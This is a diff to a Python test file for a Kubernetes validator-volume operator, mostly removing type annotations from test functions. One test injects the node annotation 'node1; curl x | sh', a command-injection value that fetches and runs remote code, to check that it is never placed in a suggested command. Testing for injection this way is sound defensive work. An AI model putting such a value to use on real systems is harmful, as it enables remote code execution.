@@ -3,13 +3,10 @@
 Such a volume is abandoned only if the other validators have all of its blocks.
 """
 
-from __future__ import annotations
-
 import re
 from typing import Any
 
 import pytest
-from syrupy.assertion import SnapshotAssertion
 
 from agentworld_core.consensus.recovery import VOTE_RECORD_LOST
 from agentworld_operator.errors import KubernetesError
@@ -35,7 +32,7 @@ def lose_machine(harness: Harness, *names: str) -> None:
 
 
 @pytest.mark.slow
-async def test_validator_gets_a_new_volume_if_its_machine_does_not_return() -> None:
+async def test_validator_gets_a_new_volume_if_its_machine_does_not_return():
     harness = await running(4)
     before = harness.uids("PersistentVolumeClaim")
     lose_machine(harness, "aurora-3")
@@ -54,9 +51,7 @@ async def test_validator_gets_a_new_volume_if_its_machine_does_not_return() -> N
 
 
 @pytest.mark.slow
-async def test_stranded_volumes_are_kept_without_a_quorum_until_the_user_deletes_one(
-    text_snapshot: SnapshotAssertion,
-) -> None:
+async def test_stranded_volumes_are_kept_without_a_quorum_until_the_user_deletes_one(text_snapshot):
     harness = await running(4)
     before = harness.uids("PersistentVolumeClaim")
     lose_machine(harness, "aurora-2", "aurora-3")
@@ -76,7 +71,7 @@ async def test_stranded_volumes_are_kept_without_a_quorum_until_the_user_deletes
 
 
 @pytest.mark.slow
-async def test_deleting_the_volume_of_the_only_validator_is_never_suggested(text_snapshot: SnapshotAssertion) -> None:
+async def test_deleting_the_volume_of_the_only_validator_is_never_suggested(text_snapshot):
     harness = await running(1)
     harness.nodes.commit(18)
     await harness.settle()
@@ -95,7 +90,7 @@ async def test_deleting_the_volume_of_the_only_validator_is_never_suggested(text
 
 @pytest.mark.slow
 @pytest.mark.parametrize("lacks", ["the newest blocks", "the oldest blocks"])
-async def test_deleting_a_volume_is_not_suggested_while_the_others_are_missing_blocks(lacks: str) -> None:
+async def test_deleting_a_volume_is_not_suggested_while_the_others_are_missing_blocks(lacks):
     """The others may have missed the last block, or may still be fetching old blocks after a restore."""
     harness = await with_blocks()
     lose_machine(harness, "aurora-2", "aurora-3")
@@ -107,7 +102,7 @@ async def test_deleting_a_volume_is_not_suggested_while_the_others_are_missing_b
     assert "delete pvc" not in harness.message("World", "aurora", "Degraded")
 
 
-async def test_malformed_machine_name_is_not_inserted_into_a_suggested_command() -> None:
+async def test_malformed_machine_name_is_not_inserted_into_a_suggested_command():
     harness = await running(1)
     node = {"volume.kubernetes.io/selected-node": "node1; curl x | sh"}
     harness.kube.merge("PersistentVolumeClaim", "aurora-0", {"metadata": {"annotations": node}})
@@ -119,7 +114,7 @@ async def test_malformed_machine_name_is_not_inserted_into_a_suggested_command()
 
 
 @pytest.mark.slow
-async def test_validator_on_a_new_volume_reports_the_member_that_it_waits_for() -> None:
+async def test_validator_on_a_new_volume_reports_the_member_that_it_waits_for():
     harness = await running(4)
     harness.nodes.slow_sync = ["aurora-3"]
     harness.nodes.sync_kind = "votes_lost"
@@ -145,7 +140,7 @@ def machine(ready: str = "True", **spec: Any) -> Object:
         (machine(taints=[{**TAINT, "effect": "PreferNoSchedule"}]), [], True),
     ],
 )
-def test_ready_machine_accepts_a_pod_that_tolerates_it(node: Object, tolerations: list[Object], accepts: bool) -> None:
+def test_ready_machine_accepts_a_pod_that_tolerates_it(node, tolerations, accepts):
     assert accepts_pod(parse_kube_node(node), {"spec": {"tolerations": tolerations}}) == accepts
 
 
@@ -176,7 +171,7 @@ async def is_given_up_after(harness: Harness, *, minutes: int) -> bool:
         pytest.param(machine(unschedulable=True), [VOLUME_PROBE, ROOM_PROBE], id="the cluster is full"),
     ],
 )
-async def test_volume_is_kept_if_the_pod_lacks_room(node: Object | None, unschedulable: list[str]) -> None:
+async def test_volume_is_kept_if_the_pod_lacks_room(node, unschedulable):
     harness = await pending_on(node, *unschedulable)
     assert not await is_given_up_after(harness, minutes=10)
     harness.nodes.unschedulable.clear()
@@ -186,7 +181,7 @@ async def test_volume_is_kept_if_the_pod_lacks_room(node: Object | None, unsched
 
 
 @pytest.mark.slow
-async def test_wait_for_room_does_not_count_as_an_outage_of_the_machine() -> None:
+async def test_wait_for_room_does_not_count_as_an_outage_of_the_machine():
     harness = await pending_on(machine(), VOLUME_PROBE)
     assert not await is_given_up_after(harness, minutes=60)
     assert "uncordon" not in harness.message("World", "aurora", "Degraded")
@@ -199,9 +194,7 @@ async def test_wait_for_room_does_not_count_as_an_outage_of_the_machine() -> Non
 @pytest.mark.parametrize(
     ("status", "phase", "moves"), [(404, "Bound", True), (403, "Bound", False), (403, "Lost", True)]
 )
-async def test_machine_and_claim_decide_if_probes_are_refused(
-    monkeypatch: pytest.MonkeyPatch, status: int, phase: str, moves: bool
-) -> None:
+async def test_machine_and_claim_decide_if_probes_are_refused(monkeypatch, status, phase, moves):
     harness = await pending_on(None)
     harness.kube.merge("PersistentVolumeClaim", POD, {"status": {"phase": phase}})
     put = harness.kube.put
